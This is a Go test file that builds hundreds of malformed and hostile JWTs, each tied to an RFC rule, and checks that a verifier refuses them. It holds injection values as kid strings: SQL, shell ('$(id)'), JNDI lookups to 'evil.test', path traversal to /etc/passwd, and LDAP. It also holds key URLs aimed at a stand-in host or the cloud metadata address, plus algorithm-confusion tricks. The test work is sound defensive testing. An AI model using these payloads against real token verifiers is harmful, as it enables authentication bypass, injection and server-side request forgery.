package jwt

import (
	"crypto"
	"crypto/ecdsa"
	"crypto/rand"
	"crypto/rsa"
	"crypto/sha256"
	"encoding/asn1"
	"encoding/base64"
	"fmt"
	"math/big"
	"slices"
	"strings"
	"testing"
	"time"
	"unicode/utf16"

	"github.com/grayfed/grayfed/edge/identity"
)

// hostile is a token that must be refused. Its twin differs as little as possible, and is valid.
type hostile struct {
	rule, what  string
	reason      Reason
	token, twin string
}

// corpus builds hostile tokens. All that can be are signed with the right key, so that only the rule
// in question refuses them.
type corpus struct {
	signer
	rule   string
	tokens []hostile
}

func (c *corpus) add(reason Reason, what, token, twin string) {
	c.tokens = append(c.tokens, hostile{c.rule, what, reason, token, twin})
}

// headers adds a token for each bad value of a header parameter. "" leaves it out.
func (c *corpus) headers(reason Reason, name, good string, bad ...string) {
	twin := c.sign(c.header(name, good), claims())
	for _, value := range bad {
		c.add(reason, name+": "+value, c.sign(c.header(name, value), claims()), twin)
	}
}

func (c *corpus) claims(reason Reason, name, good string, bad ...string) {
	twin := c.token(name, good)
	for _, value := range bad {
		c.add(reason, name+": "+value, c.token(name, value), twin)
	}
}

// invalidJSON adds two tokens: one with an edited header, and one with edited claims.
func (c *corpus) invalidJSON(what string, edit func(string) string) {
	c.add(ErrJSON, "header: "+what, c.sign(edit(c.header()), claims()), c.token())
	c.add(ErrJSON, "claims: "+what, c.sign(c.header(), edit(claims())), c.token())
}

func with(text, member string) string { return text[:len(text)-1] + "," + member + "}" }

func (c *corpus) serialisation() {
	valid := c.token()
	p := strings.Split(valid, ".")
	c.rule = "RFC 7515, 7.1; RFC 7519, 7.2"
	for what, token := range map[string]string{
		"one part": p[0], "two parts": p[0] + "." + p[1], "a dot in front": "." + valid, "a dot behind": valid + ".", "four parts": valid + "." + p[2],
		"two tokens": valid + "," + valid, "two dots": strings.Replace(valid, ".", "..", 1), "escaped dots": strings.ReplaceAll(valid, ".", "%2E"),
		"JWE":            b64(`{"alg":"RSA-OAEP","enc":"A256GCM"}`) + "." + p[2] + ".aXY." + p[1] + ".dGFn",
		"direct JWE":     b64(`{"alg":"dir","enc":"A256GCM"}`) + "..aXY." + p[1] + ".dGFn",
		"flattened JSON": fmt.Sprintf(`{"protected":%q,"payload":%q,"signature":%q}`, p[0], p[1], p[2]),
		"general JSON":   fmt.Sprintf(`{"payload":%q,"signatures":[{"protected":%q,"signature":%q}]}`, p[1], p[0], p[2]),
	} {
		c.add(ErrNotCompact, what, token, valid)
	}
	c.add(ErrJSON, "only dots", "..", valid)
	c.add(ErrJSON, "detached payload", p[0]+".."+p[2], valid)

	c.rule = "RFC 7515, 2 and 5.2"
	for i, part := range []string{"header", "payload", "signature"} {
		respell := func(what, text string) {
			q := slices.Clone(p)
			if q[i] = text; i < 2 {
				q[2] = b64(c.signature(q[0] + "." + q[1]))
			}
			c.add(ErrEncoding, part+": "+what, strings.Join(q, "."), valid)
		}
		for _, extra := range []string{"=", "==", " ", "\t", "\n", "\r", "\r\n", "\x00", "+", "/", "%3D", "é", "~"} {
			respell(fmt.Sprintf("%q behind", extra), p[i]+extra)
			respell(fmt.Sprintf("%q inside", extra), p[i][:8]+extra+p[i][8:])
		}
		data := must(base64.RawURLEncoding.DecodeString(p[i]))
		for len(data)%3 != 1 {
			data = append(data, ' ')
		}
		text := b64(data)
		respell("unused bits set", text[:len(text)-1]+string(text[len(text)-1]+1))
		respell("a length that no bytes have", text+"AAA")
	}
}

func (c *corpus) json() {
	c.rule = "RFC 7515, 5.2; RFC 7519, 7.2"
	for _, form := range []string{"[%s]", "%q", "%s{}", "%s,", "%s\x00", "%s//", "/**/%s", "\ufeff%s", "null%.0s", "7%.0s", "%.0s", "%.20s"} {
		c.invalidJSON(form, func(s string) string { return fmt.Sprintf(form, s) })
	}
	for _, member := range []string{``, `x:1`, `'x':1`, `"x"`, `"x":01`, `"x":NaN`, `"x":+1`, `"x":True`, `"x":[1,]`, `"x":"\q"`, "\"x\":\"\n\""} {
		c.invalidJSON(member, func(s string) string { return with(s, member) })
	}
	c.rule = "RFC 8725, 3.7"
	for _, text := range []string{"\xff", "\xc0\xaf", "\xe2\x82", "\xed\xa0\x80", `\ud800`, `\udc00\ud800`} {
		c.invalidJSON(fmt.Sprintf("%q", text), func(s string) string { return with(s, `"x":"`+text+`"`) })
	}
	c.invalidJSON("UTF-16", func(s string) string {
		var wide []byte
		for _, unit := range utf16.Encode([]rune(s)) {
			wide = append(wide, byte(unit), byte(unit>>8))
		}
		return string(wide)
	})

	c.rule = "RFC 7515, 4; RFC 7519, 4"
	escaped := func(name string) string { return fmt.Sprintf(`\u%04x%s`, name[0], name[1:]) }
	for name, value := range map[string]string{"alg": `"none"`, "kid": `"other"`, "typ": `"JWT"`, "iss": `"evil"`, "aud": `"evil"`, "sub": `"admin"`, "exp": "1"} {
		for _, spelling := range []string{name, escaped(name)} {
			member := quoted(spelling) + ":" + value
			for where, edit := range map[string]func(string) string{
				"last": func(s string) string { return with(s, member) }, "first": func(s string) string { return "{" + member + "," + s[1:] },
			} {
				if strings.Contains(c.header(), quoted(name)) {
					c.add(ErrDuplicate, member+" "+where, c.sign(edit(c.header()), claims()), c.token())
				} else {
					c.add(ErrDuplicate, member+" "+where, c.sign(c.header(), edit(claims())), c.token())
				}
			}
		}
	}
	c.claims(ErrDuplicate, "realm", `[{"role":"a"},{"role":"b"}]`, `{"role":"a","role":"b"}`, `[{"a":{"role":"a","rol\u0065":"b"}}]`)

	c.rule = "limits; RFC 8259, 9"
	nest := func(open, end string, n int) string { return strings.Repeat(open, n) + "1" + strings.Repeat(end, n) }
	deep := identity.MaxDepth
	c.claims(ErrTooDeep, "x", nest("[", "]", deep-1), nest("[", "]", deep), nest(`{"a":`, "}", deep), nest("[", "]", 5000), strings.Repeat("[", 10000))
	c.headers(ErrTooDeep, "x", "[[1]]", nest("[", "]", 500))
	c.claims(ErrTooLarge, "x", quoted(strings.Repeat("x", 11000)), quoted(strings.Repeat("x", 13000)), quoted(strings.Repeat("x", 1<<20)), "["+strings.Repeat("1,", 5000)+"1]")
	c.headers(ErrTooLarge, "x", quoted(strings.Repeat("x", 1000)), quoted(strings.Repeat("x", 2000)))
}

func (c *corpus) algorithms() {
	valid := c.token()
	c.rule = "RFC 8725, 2.1, 3.1 and 3.2"
	for _, none := range []string{"none", "None", "NONE", "nOnE", `\u006eone`, "none ", ""} {
		for _, kid := range []string{quoted(c.id), ""} {
			c.add(ErrAlgorithm, "unsigned "+none+" "+kid, b64(c.header("alg", quoted(none), "kid", kid))+"."+b64(claims())+".", valid)
		}
	}
	own := quoted(c.algorithm)
	c.headers(ErrAlgorithm, "alg", own, "", `"none"`, strings.ToLower(own), quoted(c.algorithm+" "), quoted(c.algorithm+`\u0000`), `"RS1"`, `"ES256K"`, `"RSA-OAEP"`, `"dir"`)
	c.headers(ErrHeader, "alg", own, "null", "256", "true", "["+own+"]", "{}")
	for _, other := range algorithms {
		if other == c.algorithm {
			continue
		}
		s := newSigner(c.id, other)
		if k := must(parseJWK([]byte(c.jwk()), true)); k.fits(other) {
			s.key = c.key // the signature is right, but the key is not for this algorithm
		}
		c.add(ErrKeyAlgorithm, "signed with "+other, s.token(), valid)
	}
	if _, public := c.key.(crypto.Signer); public {
		pem := pemOf("PUBLIC KEY", c.der())
		for form, secret := range map[string]string{"PEM": pem, "trimmed PEM": strings.TrimSpace(pem), "DER": string(c.der()), "JWK": c.jwk(), "nothing": ""} {
			for _, algorithm := range []string{"HS256", "HS384", "HS512"} {
				c.add(ErrKeyAlgorithm, algorithm+" with the public key as "+form, signer{c.id, algorithm, []byte(secret)}.token(), valid)
			}
		}
	}
}

func (c *corpus) parameters() {
	c.rule = "RFC 8725, 3.10"
	evil := c.impostor()
	for name, value := range map[string]string{"jku": `"https://evil.test/keys"`, "x5u": `"https://evil.test/cert"`, "jwk": evil.jwk(), "x5c": `["MIIB"]`} {
		c.headers(ErrKeyInToken, name, "", value, "null", `"http://169.254.169.254/"`)
		c.add(ErrKeyInToken, name+" with its own signature", evil.sign(c.header(name, value), claims()), c.sign(c.header("x5t", `"dGh1bWI"`), claims()))
	}
	c.headers(ErrUnknownKey, "kid", "", `"other"`, quoted(strings.ToUpper(c.id)), quoted(c.id+" "), quoted(c.id+`\u0000`), quoted("./"+c.id), `"*"`)
	for _, kid := range attackIDs {
		c.headers(ErrUnknownKey, "kid", quoted(c.id), quoted(kid))
	}
	c.rule = "RFC 7515, 4.1.4"
	c.headers(ErrHeader, "kid", quoted(c.id), "1", "null", "["+quoted(c.id)+"]", `{"$ne":""}`)
	c.rule = "RFC 7515, 4.1.11"
	c.headers(ErrExtension, "crit", "", `["x"]`, `["exp"]`, `["alg"]`, `["b64"]`, "[]", `"x"`, "null", "[1]")
	c.rule = "RFC 7797, 7; RFC 8725, 3.6; RFC 7519, 7.2"
	c.headers(ErrExtension, "b64", "", "false", "true")
	c.headers(ErrExtension, "zip", "", `"DEF"`)
	c.headers(ErrExtension, "enc", "", `"A256GCM"`)
	c.headers(ErrExtension, "cty", `"json"`, `"JWT"`, `"jwt"`, `"application/jwt"`)
	c.add(ErrJSON, "a token as the payload", c.sign(c.header(), c.token()), c.token())
	c.rule = "RFC 8725, 3.11 and 3.12"
	c.headers(ErrType, "typ", `"application/AT+JWT"`, `"logout+jwt"`, `"secevent+jwt"`, `"dpop+jwt"`, `"oauth-authz-req+jwt"`, `"text/jwt"`, `"JWT "`, `"JOſE"`)
	c.headers(ErrHeader, "typ", "", "1", `["JWT"]`, "null")
}

// attackIDs are values of "kid" that harm a verifier which looks keys up in files, a database or a shell.
var attackIDs = []string{
	"../../../../dev/null", "/dev/null", "..", `..\\..\\key`, "file:///etc/passwd", "%2e%2e%2fkey", "https://evil.test/key", "' OR '1'='1",
	"x' UNION SELECT 'secret' --", "1;DROP TABLE keys", "1 OR 1=1", "$(id)", "key|id", "${jndi:ldap://evil.test}", "*)(uid=*", `key\r\nX: y`,
}

func (c *corpus) signatures() {
	c.rule = "RFC 7515, 5.2; RFC 8725, 3.3"
	valid := c.token()
	p := strings.Split(valid, ".")
	input, good := p[0]+"."+p[1], must(base64.RawURLEncoding.DecodeString(p[2]))
	n := len(good)
	bad := map[string][]byte{
		"empty": nil, "zeros": make([]byte, n), "ones": slices.Repeat([]byte{0xff}, n), "cut": good[:n-1], "half": good[:n/2], "twice": slices.Repeat(good, 2),
		"a zero in front": append([]byte{0}, good...), "a zero behind": append(good[:n:n], 0), "another key": c.impostor().signature(input),
		"of the payload alone": c.signature(p[1]), "of the decoded parts": c.signature(c.header() + "." + claims()),
	}
	for _, i := range []int{0, n/2 - 1, n / 2, n - 1} {
		flipped := slices.Clone(good)
		flipped[i] ^= 1
		bad[fmt.Sprint("a bit flipped in byte ", i)] = flipped
	}
	switch key := c.key.(type) {
	case *ecdsa.PrivateKey:
		order, zero := key.Params().N.FillBytes(make([]byte, n/2)), make([]byte, n/2)
		bad["r = 0"], bad["s = 0"], bad["r = s = n"] = slices.Concat(zero, good[n/2:]), slices.Concat(good[:n/2], zero), slices.Concat(order, order)
		bad["DER"] = must(asn1.Marshal([]*big.Int{new(big.Int).SetBytes(good[:n/2]), new(big.Int).SetBytes(good[n/2:])}))
	case *rsa.PrivateKey:
		digest := sha256.Sum256([]byte(input))
		bad["plus the modulus"] = new(big.Int).Add(key.N, new(big.Int).SetBytes(good)).Bytes()
		bad["without DigestInfo"] = must(rsa.SignPKCS1v15(nil, key, 0, digest[:]))
		bad["PSS with a short salt"] = must(rsa.SignPSS(rand.Reader, key, crypto.SHA256, digest[:], &rsa.PSSOptions{SaltLength: 8}))
	}
	for what, signature := range bad {
		c.add(ErrSignature, what, input+"."+b64(signature), valid)
	}
	c.add(ErrSignature, "other claims", p[0]+"."+b64(claims("sub", `"admin"`))+"."+p[2], valid)
	c.add(ErrSignature, "another header", b64(c.header("typ", ""))+"."+p[1]+"."+p[2], valid)
}

// registeredClaims expects a leeway of one minute, and that "sub" is required.
func (c *corpus) registeredClaims() {
	at := func(seconds int64) string { return fmt.Sprint(now.Unix() + seconds) }
	c.rule = "RFC 7519, 4.1.1; RFC 8725, 3.8"
	c.claims(ErrIssuer, "iss", `"https:\/\/id.example.com"`, "", "null", `""`, "1", "["+quoted(issuer)+"]", `"https://evil.test"`, quoted(issuer+"/"), quoted(issuer+".evil.test"),
		quoted(issuer+":443"), quoted(issuer+`\u0000`), quoted(" "+issuer), quoted(strings.ToUpper(issuer)), `"http://id.example.com"`, `"https://іd.example.com"`)
	c.rule = "RFC 7519, 4.1.3; RFC 8725, 3.9"
	c.claims(ErrAudience, "aud", `["other","api"]`, "", `""`, "[]", `"other"`, `["a","b"]`, `"API"`, `"ap"`, `"api2"`, `"api other"`, `"api,other"`, `"*"`, `"[\"api\"]"`)
	c.claims(ErrClaimType, "aud", `["api"]`, "null", "1", "true", `{"api":1}`, `[["api"]]`, `["api",1]`, `["api",null]`)
	c.rule = "RFC 7519, 2 and 4.1.4 to 4.1.6"
	c.claims(ErrNoExpiry, "exp", "1.9e9", "")
	c.claims(ErrExpired, "exp", at(-60)+".5", at(-60), at(-61), at(-86400), "0", "1", "1.7e9", "1e-400")
	for name, good := range map[string]string{"exp": at(1), "nbf": at(60), "iat": at(60)} {
		c.claims(ErrClaimType, name, good, quoted(good), "null", "true", "["+good+"]", "{}", `"2030-01-01T00:00:00Z"`, "-1", "1e400", "1e19", "18446744075509551616", good+"000")
		if name != "exp" {
			c.claims(ErrNotYetValid, name, good, at(61), at(60)+".5", at(86400))
		}
	}
	for name, reason := range map[string]Reason{"iss": ErrIssuer, "aud": ErrAudience, "exp": ErrNoExpiry} {
		c.add(reason, name+" in upper case", c.sign(c.header(), strings.Replace(claims(), name, strings.ToUpper(name), 1)), c.token())
	}
	c.rule = "RFC 7519, 4.1.2 and 4.1.7"
	c.claims(ErrClaimType, "sub", `"1"`, "1", "null", `["alice"]`, "{}", "true")
	c.claims(ErrClaimType, "jti", `"1"`, "1", "null", `["1"]`)
	c.claims(ErrMissingClaim, "sub", `"a"`, "", `""`)
}

func corpusMethod(s signer) *method {
	o := withFile(jwks(s.jwk()))
	o.Leeway, o.Required = time.Minute, []string{"sub"}
	return build(o)
}

// TestCorpus sends each twin first, so that a hostile token also meets the caches that its twin has filled.
func TestCorpus(t *testing.T) {
	total := 0
	for _, algorithm := range algorithms {
		c := corpus{signer: newSigner("key-1", algorithm)}
		c.algorithms()
		c.signatures()
		if algorithm == "ES256" || algorithm == "HS256" { // the other rules do not depend on the algorithm
			c.serialisation()
			c.json()
			c.parameters()
			c.registeredClaims()
			if t.Logf("%s: %d different attacks", algorithm, len(c.tokens)); len(c.tokens) < 300 {
				t.Error("fewer than 300")
			}
		}
		m := corpusMethod(c.signer)
		for _, h := range c.tokens {
			if got := m.Authenticate(bearing(h.twin, now)); got.Identity == nil {
				t.Errorf("%s, twin of %.80q: refused as %s", algorithm, h.what, got.Reason)
			}
			if got := m.Authenticate(bearing(h.token, now)); got.Identity != nil || got.Reason != string(h.reason) {
				t.Errorf("%s, %.80q (%s): got %q, want %q", algorithm, h.what, h.rule, got.Reason, h.reason)
			}
		}
		total += len(c.tokens)
	}
	t.Logf("%d tokens to refuse, with %d algorithms", total, len(algorithms))
}
